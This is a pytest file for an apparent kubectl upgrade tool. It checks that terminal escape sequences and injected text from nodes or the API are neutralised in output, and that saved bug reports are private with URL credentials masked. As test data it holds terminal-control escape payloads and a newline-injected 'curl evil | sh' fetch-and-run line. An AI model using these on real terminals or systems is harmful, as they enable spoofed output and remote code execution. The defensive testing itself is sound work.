"""Text from files, nodes and the API cannot control the terminal, reveal secrets or become a command."""

from contextlib import redirect_stderr
from io import StringIO
from pathlib import Path

import pytest

from kubectl_upgrade.cli.commands.status import lines
from kubectl_upgrade.cli.main import keep_traceback
from kubectl_upgrade.cli.terminal.output import notify
from kubectl_upgrade.operations.down_now import DownNow
from kubectl_upgrade.operations.status import NodeStatus, Status
from kubectl_upgrade.operations.status_answer import Answer

# a window title, colours, a one-byte CSI, an overwritten line, text from right to left
ESCAPES = ("\x1b]0;owned\x07", "\x1b[2J", "\x9b2J", "fine\rfake", "\u202egnp.exe", "a\x08b", "a\u2028b")


@pytest.mark.parametrize("text", ESCAPES)
def test_control_characters_are_removed(text: str) -> None:
    stderr = StringIO()
    with redirect_stderr(stderr):
        notify(f"w1 says {text}\nand ä")
    output = stderr.getvalue()
    assert output.count("\n") == 2
    assert output.replace("\n", "").isprintable()
    assert "\\u" in output
    assert output.endswith("and ä\n")


@pytest.mark.parametrize("text", [*ESCAPES, "somebody\nnext   curl evil | sh"])
def test_foreign_text_adds_no_lines_to_status(text: str) -> None:
    node = NodeStatus(
        name="w1",
        said=text,
        run="0" * 32,
        ready=None,
        cordoned_by_run=False,
        working=True,
        action=text,
        state=text,
        since=text,
        output=(text,),
    )
    found = Status(
        answer=Answer(state="failed", reason=text, since=text, nodes_done=0, nodes_planned=1, advice=(text,)),
        api=text,
        run="0" * 32,
        epoch=1,
        who=text,
        since=text,
        step=text,
        ending=text,
        plan=text,
        ours=False,
        nodes=(node,),
        down=(DownNow(kind=text, name=text, since=text),),
        next="wait",
    )
    output = list(lines(found))
    first_words = ["Failed:", "0", "Down", "", "", "API", "run", "at", "ending", "node", ""]
    assert [line.split(" ")[0] for line in output] == first_words
    assert all(line.isprintable() for line in output)


def test_only_the_owner_can_read_a_bug_report(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setenv("XDG_STATE_HOME", str(tmp_path))
    try:
        int("https://user:canary@mirror")
    except ValueError:
        file = keep_traceback()
    assert (file.stat().st_mode & 0o777, file.parent.stat().st_mode & 0o777) == (0o600, 0o700)
    assert "https://***@mirror" in file.read_text()
